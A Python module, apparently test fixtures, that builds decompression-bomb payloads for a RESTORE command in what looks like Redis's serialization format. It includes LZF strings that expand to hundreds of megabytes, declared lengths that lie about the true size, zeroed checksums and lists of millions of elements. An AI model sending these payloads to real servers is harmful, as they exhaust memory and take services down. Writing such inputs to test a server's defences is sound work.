"""Payloads for RESTORE that are much smaller than their content."""

import struct

LIST = b"\x01"
#: An LZF back reference of three bytes, which repeats the previous byte so many times.
REFERENCE, REFERENCE_BYTES = b"\xe0\xff\x00", 264


def length(number: int) -> bytes:
    return b"\x80" + struct.pack(">I", number)


def compressed(references: int, declared: int | None = None) -> bytes:
    """An LZF string. `declared` replaces its true length."""
    data = b"\x00a" + REFERENCE * references
    true_length = 1 + REFERENCE_BYTES * references
    return b"\xc3" + length(len(data)) + length(declared or true_length) + data


def sealed(content: bytes) -> bytes:
    """Adds version 9, and the checksum 0, which means none."""
    return content + struct.pack("<HQ", 9, 0)


def bombs(type_byte: bytes) -> dict[str, bytes]:
    """Payloads by their description. `type_byte` is that of a payload that the command accepts."""
    megabyte, four_megabytes = compressed(3780), 1_300_000
    contents = {
        "LZF of 1 MB": type_byte + megabyte,
        "LZF of 343 MB": type_byte + compressed(four_megabytes),
        "LZF of 343 MB that declares 1 byte": type_byte + compressed(four_megabytes, 1),
        "LZF of 1 MB that declares 4 GB": type_byte + compressed(3780, 4_000_000_000),
        "300 times LZF of 1 MB": (type_byte + megabyte) * 300,
        "list of 300 times LZF of 1 MB": LIST + length(300) + megabyte * 300,
        "list of 3,900,000 empty strings": LIST + length(3_900_000) + b"\x00" * 3_900_000,
    }
    return {name: sealed(content) for name, content in contents.items()}
